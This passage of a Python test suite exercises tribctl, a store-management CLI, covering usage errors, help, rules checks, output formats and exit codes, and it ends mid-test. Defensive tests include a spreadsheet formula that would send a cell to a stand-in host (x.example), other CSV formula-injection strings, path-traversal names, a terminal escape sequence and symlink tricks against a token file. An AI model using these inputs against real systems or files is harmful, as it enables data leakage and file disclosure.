"""Shows tribctl's usage, exit codes, output, profiles and `db migrate`, without a chain. A fake service answers its
calls."""

import contextlib
import csv
import datetime
import fcntl
import io
import json
import os
import pty
import re
import shutil
import struct
import subprocess
import termios
import unicodedata
import unittest
import zoneinfo

import pytest

from fake_service import Service, error
from harness import BUILD, TOP, WORDS, scratch_dir
from tribctl_help import all_commands

TRIBCTL = os.path.join(BUILD, "ctl", "tribctl")
MIGRATIONS = os.path.join(TOP, "migrations")
EXAMPLE = os.path.join(TOP, "deploy/examples/rules/example.json")

OK, FAILED, USAGE, UNREACHABLE, DENIED, DIFFERENCE, PARTLY = range(7)

STORES = [
    {"name": "人民广场店", "code": "0101", "region": 1, "state": "enrolled", "extra": None},
    {"name": "Pudong \x1b[31m", "code": "0102", "region": 1, "state": "new", "booked_seq": 12345},
]


def width(text):
    """Columns on a terminal."""
    return sum(2 if unicodedata.east_asian_width(c) in "WF" else 1 for c in text)


class Tribctl(unittest.TestCase):
    """Runs tribctl in an environment of its own."""

    def setUp(self):
        self.dir = scratch_dir()
        self.addCleanup(shutil.rmtree, self.dir)

    def run_ctl(self, *args, status=OK, stdin="", **env):
        """(stdout, stderr) of a run that must end with the status."""
        done = subprocess.run(
            [TRIBCTL, *args], input=stdin, capture_output=True, text=True, timeout=60,
            cwd=env.pop("cwd", self.dir), check=False,
            env={"PATH": "/usr/bin:/bin", "XDG_CONFIG_HOME": self.dir, **env})
        self.assertEqual(done.returncode, status, (args, done.stdout, done.stderr))
        return done.stdout, done.stderr

    def write(self, name, text, mode=0o600):
        """A file in the scratch folder; its path."""
        path = os.path.join(self.dir, name)
        os.makedirs(os.path.dirname(path), exist_ok=True)
        with open(path, "w", encoding="utf-8") as f:
            f.write(text)
        os.chmod(path, mode)
        return path


class Usage(Tribctl):
    """The command line itself."""

    def test_mistakes_are_named_with_the_nearest_word(self):
        for args, text in [
                (["stroe", "list"], "unknown command 'stroe'; did you mean 'store'?"),
                (["store", "lst"], "unknown verb 'lst'; did you mean 'list'?"),
                (["store", "enroll", "0101", "--regoin", "1"],
                 "unknown option '--regoin'; did you mean '--region'?"),
                (["-o", "jsn", "version"], "unknown output format 'jsn'; did you mean 'json'?"),
                (["--lang", "de", "version"], "unknown language 'de'"),
                (["store"], "'store' needs a verb: list, show, enroll, remove, move, "
                 "replace, revoke, accept, limit, incarnations, release, close, refund, set"),
                (["store", "show"], "CODE is missing"),
                (["store", "show", "1", "2"], "unexpected '2'"),
                (["store", "enroll", "1", "--region", "1"], "--reason TEXT is required"),
                (["store", "enroll", "1", "--region", "1", "--reason"], "--reason needs a value"),
                (["store", "enroll", "1", "--region", "1", "--reason="],
                 "--reason must not be empty"),
                (["store", "enroll", "1", "--region", "1", "--region", "2"],
                 "--region is given twice"),
                (["store", "enroll", "1", "--region", "x", "--reason", "r"],
                 "--region must be a whole number from 1 to 9999, not 'x'"),
                (["store", "enroll", "1", "--region", "1", "--reason", "r", "--cutoff", "24:00"],
                 "--cutoff must be a time such as 04:30, not '24:00'"),
                (["account", "show"], "give either ACCOUNT or --card-file"),
                (["account", "show", "6001"], "6001 is not an account id (26 characters). For a "
                 "card: tribctl account show --card-file -"),
                (["--relay", "http://127.0.0.1:1", "account", "show", "a" * 26, "--activities", "5"],
                 "--activities works only at HQ or at a store"),
                (["--store", "http://127.0.0.1:1", "account", "show", "a" * 26, "--activities",
                  "201"], "--activities must be a whole number from 1 to 200, not '201'"),
                (["region", "show"], "set TRIB_RELAY or give --relay for the region's own view, "
                 "or name a region"),
                (["store", "list"], "no URL for the HQ: give --hq URL or set TRIB_HQ"),
                (["--hq", "ftp://x", "store", "list"],
                 "'ftp://x' is neither an http:// or https:// URL nor the name of a profile"),
                (["db", "migrate"], "give --postgres CONNINFO or set TRIB_POSTGRES")]:
            out, err = self.run_ctl(*args, status=USAGE)
            self.assertEqual(out, "")
            self.assertEqual(err.splitlines()[0], "tribctl: " + text)
            self.assertRegex(err.splitlines()[1], r"^Try 'tribctl.* --help'\.$")

    def test_help_is_there_at_each_level_and_in_both_languages(self):
        for args in [["--help"], ["help"], ["store", "--help"], ["help", "store"],
                     ["store", "enroll", "-h"], ["help", "store", "enroll"]]:
            out, err = self.run_ctl(*args)
            self.assertEqual(err, "")
            self.assertIn("store enroll" if "store" in args else "\n  store  ", out)
            self.assertIn("门店", self.run_ctl(*args, LANG="zh_CN.UTF-8")[0])
            self.assertIn("门店", self.run_ctl("--lang=zh", *args)[0])
        self.assertIn("--reason TEXT", self.run_ctl("store", "enroll", "--help")[0])
        out, err = self.run_ctl(status=USAGE)
        self.assertEqual(out, "")
        self.assertIn("Exit codes", err)

    def test_the_first_help_lists_each_noun_once_in_groups_and_is_short(self):
        for lang in "zh", "en":
            out, _ = self.run_ctl("--help", "--lang", lang)
            listed = out.split("\n\n")[2]

            self.assertLessEqual(len(out.splitlines()), 70)
            self.assertEqual(len(re.findall(r"(?m)^\S.*[:：]$", listed)), 5)
            self.assertCountEqual(re.findall(r"(?m)^  (.+?)  ", listed), {c.split()[0] for c in all_commands()})

    def test_the_console_s_guide_names_each_command_s_page_or_why_it_has_none(self):
        for guide in ("console.md", "console.zh-CN.md"):
            with open(os.path.join(TOP, "docs/guides/owner", guide), encoding="utf-8") as f:
                table = f.read().split("\n| `tribctl` |")[1].split("\n\n")[0]

            cells = re.findall(r"^\| (`[^|]+`) \| [^|]+ \|$", table, re.M)

            self.assertCountEqual(re.findall(r"`([^`]+)`", "".join(cells)), all_commands(), guide)

    @pytest.mark.extended
    def test_every_command_has_help(self):
        commands = all_commands()
        self.assertGreater(len(commands), 200)
        for command in commands:
            for lang in "zh", "en":
                text, _ = self.run_ctl(*command.split(), "--help", "--lang", lang)
                self.assertIn("tribctl " + command, text)

    def test_version_needs_no_service(self):
        self.assertRegex(self.run_ctl("--version")[0], r"^tribctl \d+\.\d+\.\d+\n$")
        out, _ = self.run_ctl("version", "-o", "json")
        self.assertRegex(json.loads(out)["tribctl"], r"^\d+\.\d+\.\d+$")

    def test_unreachable_service_is_3(self):
        for args in [["--hq", "http://127.0.0.1:1", "store", "list"],
                     ["--store", "http://127.0.0.1:1", "lane", "pair", "--lane", "1"],
                     ["db", "migrate", "--postgres", "host=/nowhere", "--dir", MIGRATIONS]]:
            out, err = self.run_ctl(*args, status=UNREACHABLE)
            self.assertEqual(out, "")
            self.assertIn("cannot be reached", err)

    def test_token_goes_over_plain_http_to_this_machine_only(self):
        _, err = self.run_ctl("--hq", "http://hq.invalid", "store", "list", status=FAILED,
                              TRIB_TOKEN="t")
        self.assertIn("use https://", err)
        _, err = self.run_ctl("--hq", "http://127.0.0.1.hq.invalid", "store", "list",
                              status=FAILED, TRIB_TOKEN="t")
        self.assertIn("use https://", err)


class Rules(Tribctl):
    """rules check works offline."""

    def test_good_file_is_counted(self):
        out, _ = self.run_ctl("rules", "check", EXAMPLE, "-ojson")
        self.assertEqual(json.loads(out), {"file": EXAMPLE, "name": "summer", "points": 1,
                                           "top_ups": 2, "account_types": 2})

    def test_what_is_not_given_is_warned_of(self):
        path = self.write("none.json", '{"name":"a","account_types":[{"name":"default"}]}')
        _, err = self.run_ctl("rules", "check", path)
        self.assertEqual(err, f"tribctl: {path}: gives no points\n"
                              f"tribctl: {path}: no bonuses for top-ups\n")
        _, err = self.run_ctl("rules", "check", "-", status=FAILED, stdin="{}")
        self.assertEqual(err, "tribctl: -: name: is required\n")
        self.assertEqual(self.run_ctl("rules", "check", EXAMPLE)[1], "")

    def test_bad_file_names_the_position(self):
        path = self.write("bad.json", '{"top_ups":[{"id":"a","stpes":[]}]}')
        out, err = self.run_ctl("rules", "check", path, status=FAILED)
        self.assertEqual(out, "")
        self.assertIn(f"{path}: top_ups[0].stpes: is not known here; did you mean 'steps'?", err)
        path = self.write("bad.json", '{"top_ups":[{"id":"a"}]}')
        _, err = self.run_ctl("rules", "check", path, status=FAILED)
        self.assertIn(f"{path}: top_ups[0].steps: is required", err)
        _, err = self.run_ctl("rules", "check", "-", status=FAILED, stdin="{")
        self.assertIn("tribctl: -: line 1, column 1", err)
        self.run_ctl("rules", "check", self.dir + "/none.json", status=FAILED)

    def check_rules(self, *args, status=FAILED, lists=(), **rules):
        """What `rules check` says to a file of a line for each part."""
        parts = {"name": "a", "account_types": [{"name": "default"}], **rules}
        text = ",\n".join(f"{json.dumps(k)}: {json.dumps(v)}" for k, v in parts.items())
        for name, content in lists:
            self.write(name, content)
        path = self.write("rules.json", "{" + text + "}")
        return self.run_ctl("rules", "check", path, *args, status=status)[1]

    def test_each_mistake_has_its_words_and_its_position(self):
        rule = {"id": "r", "type": "fixed", "value": 100}
        steps = {"id": "r", "type": "fixed"}
        for says, rules in [
                ("promotions: has 100000 rules; a set has at most 5000 (line 3, column 1)",
                 {"promotions": [{}] * 100000}),
                ("promotions[0].steps[1].min: must be more than the step before, 200 "
                 "(line 3, column 82)",
                 {"promotions": [{**steps, "steps": [{"min": 200, "value": 9}, {"min": 100, "value": 1}]}]}),
                ("promotions[0].steps: fall: who buys for ¥2.00 gets less than who buys for ¥1.00",
                 {"promotions": [{**steps, "steps": [{"min": 100, "value": 9}, {"min": 200, "value": 1}]}]}),
                (": too big integer",
                 {"promotions": [{**rule, "value": 99999999999999999999}]}),
                ("prices[0].value: must be from 0 to 1000000000000 (line 3, column",
                 {"prices": [{**rule, "value": 9999999999999}]}),
                ("promotions[0].ends_at: is before starts_at, so the rule never applies",
                 {"promotions": [{**rule, "starts_at": "2026-12-05", "ends_at": "2026-12-01"}]}),
                ("promotions[0].strats_at: is not known here; did you mean 'starts_at'?",
                 {"promotions": [{**rule, "strats_at": "2026-12-05"}]}),
                ("promotions[0].tiers[0]: 'vpi' is not one of the set's tiers; did you mean 'vip'?",
                 {"tiers": [{"name": "vip"}], "promotions": [{**rule, "tiers": ["vpi"]}]}),
                ("promotions[0].tenders[0]: 'csah' is not one of the tenders; did you mean 'cash'?",
                 {"promotions": [{**rule, "tenders": ["csah"]}]}),
                ("promotions[0].when: has no day between starts_at and ends_at",
                 {"promotions": [{**rule, "starts_at": "2026-12-07", "ends_at": "2026-12-11",
                                  "when": {"weekdays": [6, 7]}}]}),
                ("promotions[0].categories_except: has all categories of the rule",
                 {"promotions": [{**rule, "categories": ["a"], "categories_except": ["b", "a"]}]}),
                ("points[1]: begins while others multiply, too: together they overflow",
                 {"points": [{"id": "a", "points": 1000000000, "per": 1},
                             {"id": "b", "multiplier": "1000000000", "starts_at": "2026-12-05"},
                             {"id": "c", "multiplier": "2"}]}),
                ("promotions[1]: never takes off more than promotions[0], 'r'",
                 {"promotions": [rule, {**rule, "id": "s", "value": 99, "stores": ["0101"]}]}),
                ("promotions[0]: can take 50 % off a receipt; at most 30 % are allowed",
                 {"promotions": [{"id": "r", "type": "percentage", "value": "5折"}]})]:
            with self.subTest(says):
                self.assertIn(says, self.check_rules("--max-share", "30", **rules))
        path = self.write("large.json", "{" + " " * 10_000_000 + "}")
        self.assertIn("at most 8 MiB", self.run_ctl("rules", "check", path, status=FAILED)[1])

    def test_useful_rules_are_not_complained_of(self):
        rule = {"id": "r", "type": "percentage", "value": 10}
        said = self.check_rules(status=OK, promotions=[
            rule, {**rule, "id": "more", "value": 20, "stores": ["0101"]},
            {**rule, "id": "stacks", "stacks": True}, {**rule, "id": "member", "group": "member"},
            {**rule, "id": "night", "value": 15, "starts_at": "2026-12-12", "ends_at": "2026-12-12",
             "when": {"weekdays": [5], "hours": ["22:00", "02:00"]}}])
        self.assertNotIn("promotions", said)

    def test_a_full_width_colon_and_a_missing_file_are_explained_in_chinese(self):
        path = self.write("colon.json", '{"name"："a"}')

        for file, words in (path, "全角标点"), (f"{path}.none", "没有这个文件"):
            self.assertIn(words, self.run_ctl("--lang", "zh", "rules", "check", file, status=FAILED)[1])

    def test_a_price_list_is_read_from_the_rules_folder(self):
        prices = {"prices": [{"id": "member", "list": "m.csv"}]}
        for text, says in [("\ufeffsku,price\r\na,100\r\n\"b,\"\"1\"\"\",200", None),
                           ("sku,price\na,1.50\n", "m.csv, line 2: price must be a whole number of fen"),
                           ("a,1\nb,2\na,3\n", "m.csv, line 3: line 1 has this article already"),
                           ("a,1,2\n", "m.csv, line 1: must have two columns, sku and price")]:
            with self.subTest(text):
                said = self.check_rules(status=FAILED if says else OK, lists=[("m.csv", text)],
                                        **prices)
                self.assertIn(says or "", said)
        os.unlink(os.path.join(self.dir, "m.csv"))
        self.assertIn("m.csv: No such file", self.check_rules(**prices))
        self.assertIn("must be the name of a file in the same folder",
                      self.check_rules(prices=[{"id": "member", "list": "../m.csv"}]))

    def test_mistakes_are_reported_in_chinese_too(self):
        said = self.check_rules("--lang", "zh", promotions=[{"id": "r", "type": "fixed", "vlaue": 1}])
        self.assertIn("promotions[0].vlaue：没有这一项，是否想写“value”？（第 3 行第", said)

    def test_bad_file_is_not_published(self):
        with Service({}) as hq:
            path = self.write("bad.json", "[]")
            self.run_ctl("--hq", hq.url, "rules", "publish", path, "--reason", "r", status=FAILED)
            self.assertEqual(hq.asked, [])

    def test_good_file_is_sent_as_it_is(self):
        with Service({("POST", "/v1/rules"): (201, {"version": 7})}) as hq:
            out, _ = self.run_ctl("--hq", hq.url, "rules", "publish", EXAMPLE, "--reason", "夏季",
                                  "-ojson")
            self.assertEqual(json.loads(out), {"version": 7})
            with open(EXAMPLE, encoding="utf-8") as f:
                self.assertEqual(hq.asked[0][3], {"rules": json.load(f), "reason": "夏季"})


class Output(Tribctl):
    """Tables, JSON, CSV and exit codes of answers."""

    def setUp(self):
        super().setUp()
        self.answers = {("GET", "/v1/stores"): (200, {"items": STORES})}
        self.hq = self.enterContext(Service(self.answers))

    def enterContext(self, manager):
        """As unittest has it from Python 3.11 on."""
        stack = contextlib.ExitStack()
        self.addCleanup(stack.close)
        return stack.enter_context(manager)

    def ask(self, *args, **more):
        """Run tribctl against the service."""
        return self.run_ctl("--hq", self.hq.url, *args, **more)

    def test_table_is_aligned_in_columns_of_a_terminal(self):
        out, _ = self.ask("store", "list")
        lines = out.splitlines()
        self.assertEqual(lines[0].split(), ["CODE", "REGION", "NAME", "STATE", "BOOKED", "EXTRA"])
        columns = {width(line[:line.index(word)]) for line, word in
                   zip(lines, ["STATE", "enrolled", "new"])}
        self.assertEqual(len(columns), 1, out)
        self.assertNotIn("\x1b", out)
        zh, _ = self.ask("store", "list", "--lang", "zh")
        self.assertEqual(zh.split()[:4], ["入网码", "区域", "名称", "状态"])

    def test_times_are_short_and_local_in_tables_only(self):
        self.answers["GET", "/v1/stores"] = (200, [{"at": "2026-01-31T23:30:00.125+01:00"}])
        out, _ = self.ask("store", "list", TZ="Asia/Shanghai")
        self.assertEqual(out, "TIME\n2026-02-01 06:30:00\n")
        self.assertIn("T23:30:00.125+01:00", self.ask("store", "list", "-ojson")[0])
        self.assertIn("T23:30:00.125+01:00", self.ask("store", "list", "-ocsv")[0])

    def test_codes_are_words_in_chinese_tables_only(self):
        with open(os.path.join(TOP, "common/core/ledger/kinds.h"), encoding="utf-8") as f:
            kinds = re.findall(r"^\tX\([A-Z_]+, (\w+)\)", f.read(), re.M)
        self.assertIn("slices_returned", kinds)
        rows = [{"kind": kind, "name": "new", "trouble": "disk_low clock_untrusted"}
                for kind in kinds]
        self.answers["GET", "/v1/stores"] = (200, rows)
        out, _ = self.ask("store", "list", "--lang", "zh")
        for line in out.splitlines()[1:]:
            self.assertRegex(line, r"^new +磁盘已满，时间有误 +[^ -~]+$")
        self.assertEqual(json.loads(self.ask("store", "list", "--lang=zh", "-ojson")[0]), rows)
        self.assertIn("slices_returned", self.ask("store", "list", "--lang", "zh", "-ocsv")[0])
        self.assertIn("slices_returned", self.ask("store", "list")[0])

    def test_chinese_tables_have_words_for_hq_defaults_and_each_kind_of_exception(self):
        with open(os.path.join(TOP, "console/src/access/exception-words.js"), encoding="utf-8") as f:
            kinds = re.findall(r"^  (\w+): ", f.read().split("export function")[0], re.M)
        self.assertCountEqual(kinds, WORDS["exception"])
        row = {"store": "HQ", "entity": "default", "account_type": "default", "ledger_account": "chain_loss",
               "by": "(admin)", "region_name": "region 12"}
        self.answers["GET", "/v1/exceptions?state=open&cursor=0"] = (200, [{**row, "kind": kind} for kind in kinds])
        self.answers["GET", "/v1/exceptions/7"] = (200, {"evidence": [{"name": "blocked_at", "value": "-"}]})

        chinese, english = (self.ask("exception", "list", "--lang", lang)[0] for lang in ("zh", "en"))
        chinese += self.ask("exception", "show", "7", "--lang", "zh")[0]

        self.assertEqual(re.findall("[A-Za-z_]+", chinese), [])
        self.assertRegex(english, "chain_loss +HQ +region 12 +default +blocked_card_used")

    def test_chinese_tables_have_words_for_the_codes_of_trib_crm(self):
        reasons = WORDS["message_reason"]
        row = {"id": 1, "channel": "wechat", "class": "service", "state": "skipped", "created_at": "-", "ended_at": "-"}
        for noun, verb, rows in (("crm", "messages", [{**row, "reason": reason} for reason in reasons]),
                                 ("crm", "channels", [{"channel": "sms", "state": "off"}]),
                                 ("crm", "templates", [{"channels": ["mail", "wechat"], "created_by": "(admin)"}]),
                                 ("segment", "stages", [{"stage": "at_risk"}, {"stage": "new"}])):
            self.answers["GET", f"/v1/crm/{verb}"] = (200, {"items": rows})

            out, _ = self.ask(noun, verb, "--lang", "zh")

            self.assertEqual(re.findall("[A-Za-z_]+|微信支付", out), [])

    def test_a_campaign_has_its_ranges_in_yuan_and_its_mail_in_one_line(self):
        self.answers["GET", "/v1/proposals/7"] = (200, {
            "campaign": {"id": "c", "segment": {"spend": {"min": 20000}, "balance": {"min": 5, "max": 100},
                                                "risk": {"max": 0.5}}},
            "preview": {"detectable_percent": None, "template": {"mail": {"text": "Hello!\nCome back."}}}})

        out, _ = self.ask("proposal", "show", "7")

        self.assertEqual([line.split("  ")[-1].strip() for line in out.splitlines()],
                         ["c", "<= 0.5", ">= 200.00", "0.05 to 1.00", "no effect can be detected", "Hello! Come back."])

    def on_screen(self, columns, *args):
        main, side = pty.openpty()
        self.addCleanup(os.close, main)
        fcntl.ioctl(side, termios.TIOCSWINSZ, struct.pack("HHHH", 24, columns, 0, 0))
        done = subprocess.run([TRIBCTL, "--hq", self.hq.url, *args], stdout=side,
                              stderr=subprocess.PIPE, text=True, check=True, timeout=60,
                              env={"NO_COLOR": "1"})
        os.close(side)
        shown = b""
        with contextlib.suppress(OSError):  # a terminal delivers its text in pieces, and then fails with EIO
            while piece := os.read(main, 65536):
                shown += piece
        return shown.decode().split("\r\n"), done.stderr

    def test_an_approver_sees_how_much_who_and_why_in_80_columns(self):
        row = {"id": 1, "state": "waiting", "subject": {"kind": "account", "id": "A" * 26}, "action": "adjust",
               "principal": 700, "bonus": 50, "points": 3, "ledger_account": "opening_balance", "by": "lin",
               "at": "2026-01-31T23:30:00Z", "reason": "used in the old system"}
        self.answers["GET", "/v1/proposals?state=waiting&cursor=0"] = (200, {"items": [row]})
        for lang in ("en", "zh"):
            self.assertRegex(self.on_screen(80, "proposal", "list", "--lang", lang)[0][1], "7.50 .* used in .* lin")

    def test_narrow_terminal_leaves_out_columns_rather_than_wrap(self):
        row = {"store": "0101", "state": "online", "last_seen": "2026-01-31T23:30:00Z",
               "head": "f" * 64, "time_zone": "Asia/Shanghai", "software": "trib/1", "lag": 5}
        self.answers["GET", "/v1/stores"] = (200, [row])
        lines, said = self.on_screen(50, "store", "list")
        self.assertIn("LAST SEEN", lines[0])
        self.assertNotIn("HEAD", lines[0])
        self.assertLessEqual(max(map(width, lines)), 50)
        self.assertIn("columns that do not fit the screen: ", said)

    def test_the_list_of_stores_has_their_names_and_fits_120_columns(self):
        row = {"store": "0101", "name": {"zh": "上海人民广场来福士旗舰店", "en": "People's Square Flagship"}, "node": 1,
               "region": 1, "entity": "南溪商贸有限公司", "state": "online", "incarnation": 1, "stored_seq": 1234567,
               "relayed_seq": 1234567, "booked_seq": 1234567, "lag": 0, "down_seq": 9, "down_applied": 9,
               "rules_version": 3, "software": "trib/1", "last_seen": "2026-01-31T23:30:00Z", "cutoff_min": 0,
               "time_zone": "Asia/Shanghai", "mode": "normal", "trouble": "", "mode_since": None, "disk_free_mib": 9,
               "clock_offset_ms": 0, "commit_ms": 1, "health_at": "2026-01-31T23:30:00Z"}
        worst = {**row, "name": {"zh": "店" * 40, "en": "n" * 80}, "entity": "e" * 60, "trouble": "disk_low down_fork"}
        for lang in ("en", "zh"):
            self.answers["GET", "/v1/stores"] = (200, {"items": [row]})
            usual, said = self.ask("store", "list", "--lang", lang)
            self.answers["GET", "/v1/stores"] = (200, {"items": [row, worst]})
            widest, _ = self.ask("store", "list", "--lang", lang)

            self.assertIn(row["name"][lang], usual)
            self.assertEqual(said, "")
            self.assertLessEqual(max(map(width, (usual + widest).splitlines())), 120)
        self.assertIn("disk_free_mib", self.ask("store", "list", "-o", "csv")[0])

    def test_an_endpoint_on_every_address_is_warned_of(self):
        for field, noun in ("hq_endpoint", "regions/1"), ("relay_endpoint", "stores/0101"):
            for host, warned in ("0.0.0.0", True), ("*", True), ("10.0.0.1", False):
                self.answers["POST", f"/v1/{noun}/enroll"] = (201, {field: f"tcp://{host}:7402"})
                args = ["region", "enroll", "1"] if noun[0] == "r" else \
                    ["store", "enroll", "0101", "--region", "1"]
                _, err = self.ask(*args, "--reason", "r")
                self.assertEqual("listens on every address" in err, warned)

    def test_pairing_says_what_the_till_does(self):
        self.answers["POST", "/v1/lanes/pair"] = (201, {"code": "MAHB", "lane": 2})
        out, _ = self.run_ctl("--store", self.hq.url, "lane", "pair", "--lane", "2", "-ojson")
        self.assertEqual(json.loads(out)["command"],
                         "curl -H 'Content-Type: application/json' -d '{\"code\":\"MAHB\"}' "
                         f"{self.hq.url}/v1/pair")

    def test_json_is_the_list_as_received(self):
        self.assertEqual(json.loads(self.ask("store", "list", "-o", "json")[0]), STORES)

    def test_csv_has_all_fields(self):
        rows = list(csv.DictReader(io.StringIO(self.ask("store", "list", "--output=csv")[0])))
        self.assertEqual(rows[0]["name"], "人民广场店")
        self.assertEqual(rows[1]["booked_seq"], "12345")
        self.assertEqual(rows[0]["booked_seq"], "")

    def test_csv_has_no_formulas(self):
        link = '=HYPERLINK("http://x.example/?"&A1,"wang")'
        texts = [link, "+1+1", "-1+1", "@SUM(A1)", "\t=1", "\r=1", " =1", "\uff1d1", "a=1", "wang"]
        rows = [{"operator": text, "amount": -5, "rate": -0.5, "note": "-12.50"} for text in texts]
        self.answers["GET", "/v1/stores"] = (200, rows)
        out = self.ask("store", "list", "-ocsv")[0]
        written = list(csv.DictReader(io.StringIO(out, newline="")))
        self.assertEqual([row["operator"] for row in written],
                         ["'" + text.replace("\r", "\n") for text in texts[:-2]] + texts[-2:])
        self.assertEqual({(row["amount"], row["rate"], row["note"]) for row in written},
                         {("-5", "-0.5", "-12.50")})
        self.assertEqual(json.loads(self.ask("store", "list", "-ojson")[0]), rows)

    def test_object_is_printed_upright_with_its_lists_below(self):
        account = "a" * 26
        self.answers["GET", "/v1/accounts/" + account] = (200, {
            "account": account, "held_elsewhere": [], "balance": {"principal": 100, "bonus": 20},
            "lots": [{"lot": 1, "principal": 100}, {"lot": 2, "principal": 0}]})
        out, _ = self.ask("account", "show", account)
        self.assertEqual([line.split() for line in out.splitlines()],
                         [["ACCOUNT", account], ["PRINCIPAL", "1.00"], ["BONUS", "0.20"], [], ["LOTS"],
                          ["PRINCIPAL", "LOT"], ["1.00", "1"], ["0.00", "2"]])

    def test_empty_list_is_reported_on_stderr(self):
        self.answers["GET", "/v1/regions"] = (200, {"items": []})
        self.assertEqual(self.ask("region", "list"), ("", "tribctl: nothing found\n"))
        self.assertEqual(self.ask("region", "list", "-o", "json")[0], "[]\n")

    def test_error_is_reported_in_the_language_with_code_and_trace(self):
        self.answers["GET", "/v1/stores/9"] = error(404, "not_found", param="code")
        _, err = self.ask("store", "show", "9", status=FAILED)
        self.assertEqual(err, "tribctl: There is no store 9. [not_found, abc]\n")
        _, err = self.ask("store", "show", "9", "--lang", "zh", status=FAILED)
        self.assertEqual(err, "tribctl：没有门店 9。[not_found, abc]\n")
        self.answers["GET", "/v1/stores/9"] = error(400, "bad_value", param="code", detail="odd")
        _, err = self.ask("store", "show", "9", status=FAILED)
        self.assertEqual(err, "tribctl: Not found: code: odd [bad_value, abc]\n")
        _, err = self.ask("store", "show", "9", "--lang", "zh", status=FAILED)
        self.assertEqual(err, "tribctl：没有找到：code：odd [bad_value, abc]\n")

    def test_an_unknown_store_in_a_filter_is_named(self):
        self.answers["GET", "/v1/reports/sales?limit=100000&store=9"] = error(404, "not_found", param="store")

        _, err = self.ask("report", "sales", "--store", "9", status=FAILED)

        self.assertEqual(err, "tribctl: There is no store 9. [not_found, abc]\n")

    def test_another_kind_of_service_is_said_to_be_one(self):
        for words, path in (["region", "list"], "/v1/regions"), (["store", "show", "0101"], "/v1/stores/0101"):
            _, err = self.ask(*words, status=FAILED)
            self.assertEqual(err, f"tribctl: {self.hq.url} does not support {path}: that path is wrong, or it is "
                             "not the kind of service that --hq names [not_found]\n")

    def test_denial_is_4_and_strange_answers_are_1(self):
        self.answers["GET", "/v1/stores/1"] = error(401, "unauthorized")
        self.answers["GET", "/v1/stores/2"] = error(403, "unauthorized")
        self.answers["GET", "/v1/stores/3"] = (200, b"<html>")
        self.answers["GET", "/v1/stores/4"] = (502, b"<html>")
        for code, status in ("1", DENIED), ("2", DENIED), ("3", FAILED), ("4", FAILED):
            self.ask("store", "show", code, status=status)

    def test_names_are_encoded_in_paths(self):
        self.ask("store", "show", "../a b", status=FAILED)
        self.assertEqual(self.hq.asked[0][1], "/v1/stores/%2E%2E%2Fa%20b")

    def test_enrolment_sends_what_was_given(self):
        self.answers["POST", "/v1/stores/0101/enroll"] = (201, {"code": "X", "command": "run it"})
        out, _ = self.ask("store", "enroll", "0101", "--region=1", "--entity", "甲", "--time-zone",
                          "Asia/Shanghai", "--cutoff", "04:30", "--reason", "new store")
        self.assertIn("run it", out)
        self.ask("store", "enroll", "0101", "--region", "1", "--reason", "r")
        self.assertEqual([asked[3] for asked in self.hq.asked if asked[0] == "POST"], [
            {"region": 1, "entity": "甲", "time_zone": "Asia/Shanghai", "cutoff_min": 270,
             "reason": "new store"}, {"region": 1, "reason": "r"}])

    def test_a_code_unlike_all_others_must_be_meant(self):
        self.answers["GET", "/v1/stores"] = (200, [{"store": "0101"}, {"store": "0102"}])
        for code in "101", "O103", "0103", "0101":
            self.answers["POST", f"/v1/stores/{code}/enroll"] = (201, {"code": "X"})
        args = "--region", "1", "--reason", "r"
        for code in "101", "O103":
            _, err = self.ask("store", "enroll", code, *args, status=USAGE)
            self.assertIn(f"all other stores' codes have 4 digits: is '{code}' a typo?", err)
        self.assertNotIn("POST", [asked[0] for asked in self.hq.asked])
        self.ask("store", "enroll", "101", *args, "--new-form")
        self.ask("store", "enroll", "0103", *args)
        self.answers["GET", "/v1/stores"] = (200, [{"store": "0101"}, {"store": "A7"}])
        self.ask("store", "enroll", "101", *args)

    def test_card_number_comes_from_stdin(self):
        self.answers["POST", "/v1/accounts/search"] = (200, {"items": [{"account": "A"}]})
        out, _ = self.ask("account", "show", "--card-file", "-", "-o", "json", stdin="8800123\n")
        self.assertEqual(json.loads(out), {"account": "A"})
        self.assertEqual(self.hq.asked[0][3], {"card_no": "8800123"})
        self.ask("account", "show", "--card-file", "-", status=FAILED, stdin="")

    def test_difference_is_5(self):
        good = {"difference": 0, "stores": 2, "entries": 10, "differences": []}
        bad = {"difference": 1, "differences": [
            {"check": "holding", "cell": "0101", "expected": 5, "found": 4}]}
        self.answers["POST", "/v1/books/check"] = (200, good)
        out, _ = self.ask("books", "check")
        self.assertIn("books proved: 10 entries of 2 stores, 0 differences\n", out)
        self.assertNotIn("[]", out)
        self.assertIn("账目核对无误", self.ask("books", "check", "--lang", "zh")[0])
        self.answers["POST", "/v1/books/check"] = (200, bad)
        out, _ = self.ask("books", "check", status=DIFFERENCE)
        self.assertIn("holding", out)
        self.answers["POST", "/v1/journal/0101/verify"] = (200, bad)
        self.ask("journal", "verify", "0101", status=DIFFERENCE)

    def test_all_journals_verified_but_one_is_6(self):
        self.answers["POST", "/v1/journal/0101/verify"] = (200, {"entries": 3, "difference": 0})
        out, err = self.ask("journal", "verify", "-o", "json", status=PARTLY)
        self.assertEqual(json.loads(out), [{"entries": 3, "difference": 0, "store": "0101"}])
        self.assertIn("store 0102 could not be verified", err)

    def test_journal_is_asked_at_hq_or_at_the_store(self):
        self.answers["GET", "/v1/journal/0101?from=5&limit=2"] = (200, {"items": [{"seq": 5}]})
        self.answers["GET", "/v1/journal"] = (200, {"items": [{"seq": 1}]})
        self.ask("journal", "show", "0101", "--limit", "2", "--from", "5")
        self.run_ctl("--store", self.hq.url, "journal", "show")
        self.run_ctl("--store", self.hq.url, "journal", "show", "0101", status=USAGE)
        self.ask("journal", "show", status=USAGE)

    @unittest.skipIf(os.geteuid() != 0, "only root has what others may not read")
    def test_a_token_file_in_another_s_folder_leads_to_no_secret_of_ours(self):
        secret = self.write("secret", "r00t's\n")
        folder = os.path.join(self.dir, "data")
        token = os.path.join(folder, "admin.token")
        os.mkdir(folder)
        os.chown(folder, 65534, 65534)
        self.write("tributary/profiles.ini", f"[default]\nhq={self.hq.url}\ntoken_file={token}\n")
        for seed_error in (os.symlink, os.link, lambda _, path: os.mkfifo(path)):
            seed_error(secret, token)
            self.assertIn("must be a regular file owned by the owner",
                          self.run_ctl("store", "list", status=FAILED)[1])
            os.unlink(token)
        self.assertEqual(self.hq.asked, [])
        self.write("data/admin.token", "theirs\n")
        os.chown(token, 65534, 65534)
        self.run_ctl("store", "list")
        self.assertEqual(self.hq.asked[0][2], "Bearer theirs")

    def test_profiles_give_urls_and_tokens(self):
        token = self.write("token", "s3cret\n")
